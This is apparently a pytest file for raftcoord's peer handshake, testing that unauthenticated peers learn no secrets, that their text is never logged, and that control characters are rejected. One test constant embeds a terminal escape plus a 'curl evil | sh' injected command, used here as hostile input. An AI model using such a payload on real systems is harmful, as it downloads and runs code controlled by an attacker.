"""What the peer port reveals to unauthenticated peers, and what it accepts from them."""

from __future__ import annotations

import asyncio
import itertools
from typing import Any

import msgpack
import pytest

from raftcoord.members.peer_hello import NONCE_BYTES, parse_hello
from raftcoord.peers.peer_link import HELLO_BYTES_MAX
from raftcoord.peers.transport import STRANGERS_MAX
from raftcoord.protocol.addresses import parse_address
from raftcoord.protocol.frames import FrameDecoder, FrameError, encode_frame
from raftcoord.protocol.versions import GUARDED_SINCE
from raftcoord.storage.data_directory import id_of
from tests.support.autojump_loop import jumping_loop, let_pass, until
from tests.support.capabilities import needs_loopback_range
from tests.support.peer_node import Node, open_to

ESCAPES = "\x1b[2J; curl evil | sh"
_IDENTITY = "ab" * 16


def hello(**changes: Any) -> bytes:
    """Return an unauthenticated peer's hello in the format of release 0.2.0."""
    fields = {
        "magic": "raftcoord-peer",
        "version": 3,
        "name": "a",
        "sender": "a",
        "receiver": "b",
        "identity": _IDENTITY,
        "incarnation": "1",
        "epoch": 1,
        "names": ["a", "b"],
        "members": {},
        "is_member": True,
        "removed": False,
        "remembers": [],
        "holds": False,
        "peer_address": "h:1",
        "client_address": "h:2",
        "addresses": {},
        "voters": [],
        "nonce": bytes(NONCE_BYTES),
    }
    return msgpack.packb({**fields, **changes})


async def replies(address: str, *frames: Any) -> bytes:
    """Send frames to a replica, and return everything that it sends before closing the connection."""
    reader, writer = await open_to(address)
    writer.write(b"".join(map(encode_frame, frames)))
    received = b""
    try:
        while data := await reader.read(1 << 16):
            received += data
    except ConnectionError:
        pass
    return received


async def formed(addresses: dict[str, str]) -> tuple[Node, Node]:
    a, b = Node("a", addresses), Node("b", addresses)
    for node in (a, b):
        await node.start()
    await until(lambda: a.up and b.up)
    return a, b


UNAUTHENTICATED_HELLOS = {
    "release 0.2.0": hello(),
    "a newcomer": hello(name="z", sender=id_of("z", _IDENTITY, joins=True), receiver=""),
    "who knows it by another folder": hello(remembers=["c" * 32, "1"]),
    "who knows it by no folder": hello(remembers=["", ""]),
    "who proves himself first": hello(proves_first=True),
    "another version": hello(version=9),
}


@pytest.mark.parametrize("said", UNAUTHENTICATED_HELLOS.values(), ids=UNAUTHENTICATED_HELLOS)
async def test_peer_preauth_reveals_nothing_to_unauthenticated_peer(
    addresses: dict[str, str], said: bytes
) -> None:
    a, b = await formed(addresses)
    b.guard()
    b.handshake.address_book.data_dir = "the folder"
    received = await replies(addresses["b"], [said], [bytes(32)], [said])
    secrets = (
        *(
            b.handshake._identity,
            a.handshake._identity,
            b.handshake.boot_history.boot_id,
            b.handshake._client_address,
        ),
        *(addresses["a"], addresses["b"], "the folder"),
    )
    assert received
    assert not [each for each in secrets if each.encode() in received]


@pytest.mark.parametrize("is_guarded", [False, True])
async def test_text_from_unauthenticated_peer_is_never_logged_or_shown(
    addresses: dict[str, str], is_guarded: bool, caplog: pytest.LogCaptureFixture
) -> None:
    b = await Node("b", addresses).start()
    if is_guarded:
        b.guard()
    await replies(addresses["b"], [hello(names=["evil", "b"])])
    await replies(addresses["b"], ["refused", "evil reasons"])
    await replies(addresses["b"], [hello()], ["refused", "evil reasons"])
    assert b.transport.refused_count == 3
    assert "evil" not in f"{caplog.text} {b.transport.last_error('a')}"


async def test_rejection_reason_from_unauthenticated_acceptor_is_not_shown(addresses: dict[str, str]) -> None:
    async def refuse(reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
        writer.write(encode_frame(["refused", "evil reasons"]))
        await reader.read()
        writer.close()

    async with await asyncio.start_server(refuse, *parse_address(addresses["b"])):
        a = await Node("a", addresses).start()
        await until(lambda: "has not authenticated" in (a.transport.last_error("b") or ""))
        assert "evil" not in (a.transport.last_error("b") or "")


@pytest.mark.parametrize("guarded", [*itertools.product([False, True], repeat=2)], ids=str)
async def test_peers_connect_whether_or_not_each_requires_preauth(
    addresses: dict[str, str], guarded: tuple[bool, bool]
) -> None:
    nodes = await formed(addresses)
    for node, is_guarded in zip(nodes, guarded, strict=True):
        if is_guarded:
            node.guard()
    for node in nodes:  # the first to notice redials
        node.transport.close_links("test")
        await until(lambda: all(node.up for node in nodes))
    assert not any(node.transport.refused_count for node in nodes)


async def test_old_release_peer_is_admitted_until_preauth_is_required(
    addresses: dict[str, str],
) -> None:
    a, b = Node("a", addresses).as_second_release(), Node("b", addresses)
    for node in (a, b):
        await node.start()
    await until(lambda: a.up and b.up)
    b.guard()
    assert b"install raftcoord 0.3.0" in await replies(addresses["b"], [hello()])


async def test_preauth_replica_still_dials_authenticated_old_release_peer(
    addresses: dict[str, str],
) -> None:
    """It may have bootstrapped a second cluster by mistake, and must be told."""
    a, b = Node("a", addresses), Node("b", addresses).as_second_release()
    for node in (a, b):
        await node.start()
    await until(lambda: a.up and b.up)
    a.guard()
    a.transport.close_links("test")
    await until(lambda: a.events == ["up b", "down b", "up b"])


async def test_preauth_requirement_survives_restart(addresses: dict[str, str]) -> None:
    node = Node("a", addresses)
    node.admission.set_cluster_version(GUARDED_SINCE - 1)
    assert not node.handshake.requires_preauth
    node.guard()
    node.disk.kill()
    assert Node("a", addresses, disk=node.disk).handshake.requires_preauth


@needs_loopback_range
async def test_connection_flood_does_not_evict_peer_handshake_from_other_host(
    addresses: dict[str, str],
) -> None:
    """A handshake takes several round trips, and the latency between replicas may be high."""
    b = await Node("b", addresses).start()
    host, port = parse_address(addresses["b"])
    reader, writer = await asyncio.open_connection(host, port, local_addr=("127.0.0.3", 0))
    jumping_loop().ending.callback(writer.close)
    writer.write(encode_frame([hello(proves_first=True)]))
    for _ in range(2 * STRANGERS_MAX):
        _, flooding = await open_to(addresses["b"])
        flooding.write(b"\0")
    await until(lambda: len(b.transport._handshaking) == STRANGERS_MAX)
    await let_pass(0.1)
    ((_, proof),) = FrameDecoder(HELLO_BYTES_MAX).feed(await reader.read(1 << 16))
    assert len(proof) == 32


@pytest.mark.parametrize("field", ["name", "peer_address", "client_address", "receiver", "incarnation"])
def test_peer_hello_with_control_characters_is_rejected(field: str) -> None:
    with pytest.raises(FrameError):
        parse_hello(hello(**{field: ESCAPES, **({"sender": ESCAPES} if field == "name" else {})}))


def test_unprintable_data_directory_in_peer_hello_is_blanked() -> None:
    assert parse_hello(hello(folder=ESCAPES)).folder == ""
    assert parse_hello(hello(folder="/data ü on disk")).folder == "/data ü on disk"
